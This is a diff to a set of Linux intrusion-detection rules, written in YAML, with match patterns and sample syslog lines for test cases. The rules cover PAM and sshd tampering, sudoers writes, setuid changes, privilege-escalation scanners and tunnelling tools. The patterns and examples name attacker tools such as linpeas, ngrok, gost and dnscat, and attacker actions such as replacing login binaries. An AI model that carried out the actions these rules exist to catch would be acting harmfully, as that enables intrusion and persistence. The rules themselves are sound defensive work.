-    version: 2
+    version: 3
     title: PAM module or configuration replaced
     description: >-
       A changed module can accept a master password or record the real ones. Verify the files with dpkg --verify or rpm -Va.
@@ -1056,9 +1144,12 @@ rules:
     attack: [T1556.003]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and process.command_line like ("*/etc/pam.d/*", "*/security/*")
+      and ((process.command_line like ("*/etc/pam.d/*", "*/security/*")
       and process.command_line matches
-      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/etc/pam[.]d/|(/usr)?/lib[^ ]*/security/)"
+      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/etc/pam[.]d/|(/usr)?/lib[^ ]*/security/)")
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")
+      and not process.command_line like "*pam-auth-update*" and file.path like ("/etc/pam.d/*", "*/security/pam_*.so")))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -1067,6 +1158,9 @@ rules:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/pam.d/sshd'
         alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/pam.d/sshd}
+        alarms: [web-3]
 
   - id: linux-module-inserted
     version: 2
@@ -1111,7 +1205,7 @@ rules:
         alarms: []
 
   - id: linux-system-program-replaced
-    version: 2
+    version: 3
     title: Login or inspection program replaced
     description: >-
       A replaced program can steal passwords or hide an intruder. Verify it with dpkg --verify or rpm -Va from a rescue system.
@@ -1119,11 +1213,14 @@ rules:
     attack: [T1554]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and process.command_line like ("*bin/ssh*", "*bin/login*", "*bin/su*", "*bin/passwd*", "*bin/ps*", "*bin/ls*", "*bin/top*",
+      and ((process.command_line like ("*bin/ssh*", "*bin/login*", "*bin/su*", "*bin/passwd*", "*bin/ps*", "*bin/ls*", "*bin/top*",
       "*bin/netstat*")
       and process.command_line matches
       "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/usr)?/s?bin/(sshd?|login|su|sudo|passwd|ps|ls|top|netstat) *($|[;&'])"
-      and not process.command_line matches "[;&|] /"
+      and not process.command_line matches "[;&|] /")
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")
+      and file.path matches "^(/usr)?/s?bin/(sshd?|login|su|sudo|passwd|ps|ls|top|netstat)$"))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -1132,6 +1229,9 @@ rules:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /usr/sbin/sshd /root/sshd.old'
         alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /usr/sbin/sshd}
+        alarms: [web-3]
 
   # Privileges and containers
   - id: sudo-shell-escape
@@ -1163,7 +1263,7 @@ rules:
         alarms: []
 
   - id: sudoers-written
-    version: 3
+    version: 4
     title: sudoers modified without visudo
     description: >-
       An entry in sudoers grants root privileges without a change in group membership. Review /etc/sudoers, and check /etc/sudoers.d for new
@@ -1174,7 +1274,9 @@ rules:
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and (process.command_line like ("*tee */etc/sudoers*", "*cp * /etc/sudoers*", "*mv * /etc/sudoers*", "*sed -i* /etc/sudoers*",
       "*>/etc/sudoers*", "*> /etc/sudoers*", "*install * /etc/sudoers*")
-      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like "/etc/sudoers*"))
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and not process.executable like ("*/dpkg", "*/rpm", "*/visudo", "*/vi*", "*/nano", "*/emacs*", "*google_guest_agent*")
+      and file.path like "/etc/sudoers*"))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -1185,19 +1287,24 @@ rules:
           - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/sbin/visudo'
           - '<85>Dec  1 10:00:02 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /etc/sudoers'
         alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/sudoers}
+        alarms: [web-3]
 
   - id: root-program-made
-    version: 3
-    title: Setuid or setgid bit, or cap_setuid, set on a file
+    version: 4
+    title: Setuid bit or cap_setuid set on a file
     description: >-
       Such a file can let any user regain elevated privileges later. To list recent setuid files, run find / -perm -4000 -newermt yesterday
     severity: high
     attack: [T1548.001]
     where: >-
-      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
+      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure and not exists labels.managed_by
       and ((process.command_line like "*chmod *"
-      and process.command_line matches "\\bchmod (-[Rfv]+ )?([+ugoa=]*[+=][rwx]*s[rwx]*|[0-7]?[4-7][0-7][0-7][0-7]) ")
-      or process.command_line like ("*setcap *cap_setuid*", "*setcap *cap_sys_admin*", "*setcap *cap_dac_*", "*setcap *cap_sys_ptrace*"))
+      and process.command_line matches "\\bchmod (-[fv]+ )?(([ugo]*[ua][go]*)?[+=][rwx]*s[rwx]*|0?[4-7][0-7][0-7][0-7]) "
+      and not process.command_line like ("*-type d *", "*chmod -R *", "*/"))
+      or process.command_line like ("*setcap *cap_setuid*", "*setcap *cap_sys_admin*",
+      "*setcap *cap_dac_override*", "*setcap *cap_sys_ptrace*"))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -1210,21 +1317,24 @@ rules:
           - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 0644 /etc/motd'
           - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod u+x /srv/users'
         alarms: []
+      - lines:
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chmod g+s /srv/shared'
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chmod 2775 /srv/shared'
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/find /srv -type d -exec chmod 6755 {} +'
+        alarms: []
 
   - id: linux-privilege-search
-    version: 2
+    version: 3
     title: Search for ways to become root
     description: >-
       Intruders look for setuid programs, capabilities and writable files after they get in. Unless this is an audit, review the session.
-    severity: medium
+    severity: low
     attack: [T1083, T1082]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and ((process.command_line like "*find *-perm *"
       and process.command_line matches "\\bfind /[a-z/]* (.* )?-perm [-/+]?(0?[246]000|[ug][=+]s)\\b")
-      or process.command_line like ("*getcap -r /*", "*find / *-writable*")
-      or process.command_line like ("*linpeas*", "*linenum*", "*linux-exploit-suggester*", "*unix-privesc-check*", "*/pspy*",
-      "*deepce.sh*"))
+      or process.command_line like ("*getcap -r /*", "*find / *-writable*"))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -1232,6 +1342,26 @@ rules:
         alarms: [web-1 alice]
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/find /srv -perm 644'
+        alarms: []
+
+  - id: linux-privilege-tool
+    version: 1
+    title: Tool that searches for ways to become root
+    description: >-
+      Intruders run such scripts after they get in. Unless this is an agreed test, review the session.
+    severity: medium
+    attack: [T1083, T1082, T1059.004]
+    where: >-
+      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
+      and process.command_line like ("*linpeas*", "*linenum.sh*", "*linux-exploit-suggester*", "*unix-privesc-check*", "*/pspy*",
+      "*deepce.sh*")
+    key: [host.name?, user.name?]
+    examples:
+      - lines:
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh linpeas.sh'
+        alarms: [web-1 alice]
+      - lines:
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep --linenumber a b'
         alarms: []
 
   - id: linux-privilege-exploit
@@ -1348,48 +1478,19 @@ rules:
         alarms: []
 
   # Discovery, movement and tunnels
-  - id: linux-discovery
-    version: 2
-    title: Many discovery commands in a short time
-    description: >-
-      Someone is finding out where they are, as intruders do after they get in. Check who owns the session.
-    severity: low
-    attack: [T1033, T1082, T1016, T1049]
-    where: >-
-      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and event.action == command and process.executable like ("*bin/whoami", "*bin/id", "*bin/uname", "*bin/w", "*bin/who", "*bin/last",
-      "*bin/lastlog", "*bin/groups", "*bin/netstat", "*bin/ss", "*bin/arp", "*bin/route", "*bin/ifconfig", "*bin/lsmod", "*bin/lsof")
-    key: [host.name?, user.name?]
-    distinct: process.executable
-    threshold: 6
-    window_seconds: 300
-    examples:
-      - lines:
-          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/whoami'
-          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/id'
-          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/uname -a'
-          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/w'
-          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ss -tn'
-          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/arp -a'
-        alarms: [web-1 alice]
-      - lines:
-          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/id'
-          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/uname -r'
-          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ss -tl'
-        alarms: []
-
   - id: linux-accounts-listed
-    version: 2
+    version: 3
     title: All accounts listed
     description: >-
       The list shows an intruder which accounts to attack. Review the other commands of the session.
     severity: low
     attack: [T1087.001, T1087.002]
     where: >-
-      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and ((process.command_line like ("*cat /etc/passwd*", "*getent passwd") and not process.command_line like "*/etc/shadow*")
+      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure and not exists labels.managed_by
+      and ((process.command_line like ("*cat /etc/passwd*", "*getent passwd", "*cat /etc/sudoers*", "*grep *:0:*/etc/passwd*")
+      and not process.command_line like "*/etc/shadow*")
       or process.command_line like ("*ldapsearch *objectClass=user*", "*ldapsearch *Domain Admins*", "*enum4linux*", "*bloodhound-python*",
-      "*rpcclient *enumdomusers*"))
+      "*rpcclient *enumdomusers*", "*ldapdomaindump *", "*ldapsearch *CN=Users,*"))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -1449,16 +1550,18 @@ rules:
         alarms: []
 
   - id: linux-ssh-tunnel
-    version: 2
+    version: 3
     title: SSH reverse tunnel or SOCKS proxy
     description: >-
       The tunnel carries connections past the firewall. Check where it ends and who opened it.
-    severity: medium
+    severity: low
     attack: [T1572, T1090]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and process.command_line like "*ssh *"
-      and process.command_line matches "\\b(auto)?ssh ([^;|&]* )?(-[a-zA-Z]*(R ?[^ ]*[0-9]|D ?[0-9.:]+ )|-o ?(Remote|Dynamic)Forward)"
+      and ((process.command_line like "*ssh *"
+      and process.command_line matches "\\b(auto)?ssh ([^;|&]* )?(-[a-zA-Z]*(R ?[^ ]*[0-9]|D ?[0-9.:]+ )|-o ?(Remote|Dynamic)Forward)")
+      or (process.command_line like ("*sshuttle *", "*proxychains*", "*torsocks *")
+      and process.command_line matches "(^|[/;&|(']|-c |sudo |nohup ) ?(sshuttle|proxychains4?|torsocks) "))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -1470,7 +1573,7 @@ rules:
         alarms: []
 
   - id: linux-tunnel-tool
-    version: 2
+    version: 3
     title: Tunnel or relay started
     description: >-
       The program lets others reach internal services, or hides where traffic goes. Stop it unless it is approved, and check where it
@@ -1480,16 +1583,16 @@ rules:
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and (process.command_line like ("* client * R:*", "* server *--reverse*", "*ngrok tcp *", "*ngrok http *",
-      "*cloudflared *tunnel *--url*", "* -connect *:* -ignore-cert*", "*code tunnel*", "*socat *TCP*-LISTEN:*fork* TCP*:*")
-      or (process.command_line like ("*frpc *", "*gost *", "*iodine *", "*dnscat*", "*ptunnel*", "*gs-netcat *", "*sshuttle *",
-      "*proxychains*", "*torsocks *", "*tmate *")
+      "*cloudflared *tunnel *--url*", "* -connect *:* -ignore-cert*", "*code tunnel*", "*devtunnel host*",
+      "*socat *TCP*-LISTEN:*fork* TCP*:*")
+      or (process.command_line like ("*frpc *", "*gost *", "*iodine *", "*dnscat*", "*ptunnel*", "*gs-netcat *", "*tmate *")
       and process.command_line matches
-      "(^|[/;&|(']|-c |sudo |nohup ) ?(frpc|gost|iodine|dnscat2?|ptunnel(-ng)?|gs-netcat|sshuttle|proxychains4?|torsocks|tmate) "))
+      "(^|[/;&|(']|-c |sudo |nohup ) ?(frpc|gost|iodine|dnscat2?|ptunnel(-ng)?|gs-netcat|tmate) "))
     key: [host.name?, user.name?]
     examples:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/opt/ngrok tcp 22'
-          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/proxychains4 ssh db-1'
+          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gost -L socks5://:1080'
         alarms: [web-1 alice, web-2 alice]
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/socat - TCP:db-1:5432'
